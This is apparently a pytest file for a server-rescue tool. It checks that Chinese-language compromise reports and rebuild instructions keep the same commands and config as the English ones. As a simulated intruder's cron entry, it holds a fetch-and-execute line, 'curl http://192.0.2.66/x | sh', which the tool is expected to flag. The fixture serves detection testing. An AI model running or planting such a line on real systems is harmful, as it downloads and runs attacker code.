"""In a Chinese terminal, a rescue has Chinese reports and instructions, with the same commands and the same JSON."""

from __future__ import annotations

import re
import subprocess
from importlib.resources import files

import yaml

from redkeep.messages.columns import width
from redkeep.rescue.runbook import SCRIPT_SENTENCE
from tests.rescue import olddisk

ENGLISH, CHINESE = {"REDKEEP_LANG": "en"}, {"REDKEEP_LANG": "zh"}
#: An intruder's command with words that Redkeep has a translation for.
CRON_JOB = "curl http://192.0.2.66/x | sh; a file of mine; the disk is full"


def _commands(instructions):
    return [line for line in instructions.splitlines() if line.startswith("    ")]


def test_the_templates_differ_only_in_their_sentences():
    def structure(name):
        text = files("redkeep.rescue.rebuild").joinpath(name).read_text("utf-8")
        return re.findall(r"^\{%.*|^    .*|^## \d+", text, re.M), set(
            re.findall(r"\{\{.+?\}\}|`[^`]+`", text)
        )

    assert structure("REBUILD.zh.md") == structure("REBUILD.md")


def test_a_folder_is_rescued_in_chinese(run):
    disk = olddisk.infected(olddisk.clean(run.folder / "old"))
    olddisk.put(disk, "/etc/cron.d/job", f"* * * * * root {CRON_JOB}\n")
    report = run("rescue", "inspect", "old", "--html", "report.html", env=CHINESE)
    assert "入侵迹象" in report.stdout, report.transcript
    assert "严重：Kinsing 的文件" in report.stdout, "the isolated process made this sentence"
    assert CRON_JOB in report.text
    assert (
        max(width(line) for line in report.stdout.splitlines() if not line.startswith("    redkeep ")) <= 80
    )
    assert "严重：Kinsing 的文件" in (run.folder / "report.html").read_text()

    out = run.folder / "rebuild"
    english_plan = run("rescue", "plan", "old", "--json", env=ENGLISH).ok().json
    english_files = {name: (out / name).read_text() for name in (*english_plan["files"], "plan.json")}
    english = english_files.pop("REBUILD.md")
    plan = run("rescue", "plan", "old", "--json", env=CHINESE).ok().json
    translated = plan["written"]
    assert plan == english_plan | {"written": translated}
    assert {"REBUILD.md", "redkeep.yaml", "security-group-tencent.sh"} <= set(translated)
    for name, text in english_files.items():
        written = (out / name).read_text()
        if name.endswith(".yaml"):
            assert yaml.safe_load(written) == yaml.safe_load(text)
        elif name.endswith(".sh"):
            assert SCRIPT_SENTENCE.sub("", written) == SCRIPT_SENTENCE.sub("", text)
            assert not [sentence for sentence in SCRIPT_SENTENCE.findall(written) if sentence.isascii()]
        else:
            assert written == text
    assert "新主机" in (out / "redkeep.yaml").read_text()
    variables = {"REGION": "ap-guangzhou", "INSTANCE": "ins-1"}
    refusal = subprocess.run(
        ["/bin/sh", out / "security-group-tencent.sh"], env=variables, capture_output=True
    )
    assert "SSH_FROM: 请填写" in refusal.stderr.decode()
    assert "SSH_FROM=... sh security-group-tencent.sh" in english
    assert (out / "REBUILD.en.md").read_text() == english

    chinese = (out / "REBUILD.md").read_text()
    assert "## 4. Redis（在本机执行）" in chinese
    assert _commands(chinese) == _commands(english) != []
    assert CRON_JOB.replace("|", "\\|") in chinese
    sentences = re.sub(r"^    .*|`[^`\n]*`|curl .*", "", chinese, flags=re.M)
    assert not re.findall(r"\b[a-z]{2,} [a-z]{2,} [a-z]{2,} [a-z]{2,}\b", sentences)


def test_a_site_is_listed_with_the_file_that_has_its_server_block(run):
    disk = olddisk.clean(run.folder / "old")
    olddisk.put(disk, "/etc/nginx/nginx.conf", "http { include /etc/nginx/sites/*; }\n")
    olddisk.put(disk, "/etc/nginx/sites/商店", "server { server_name shop.example; }\n")
    run("rescue", "plan", "old", "--ssh-from", "203.0.113.7", env=CHINESE).ok()
    instructions = (run.folder / "rebuild/REBUILD.md").read_text()
    assert "定义在 `/etc/nginx/sites/商店`" in instructions
    assert "SSH_FROM" not in instructions
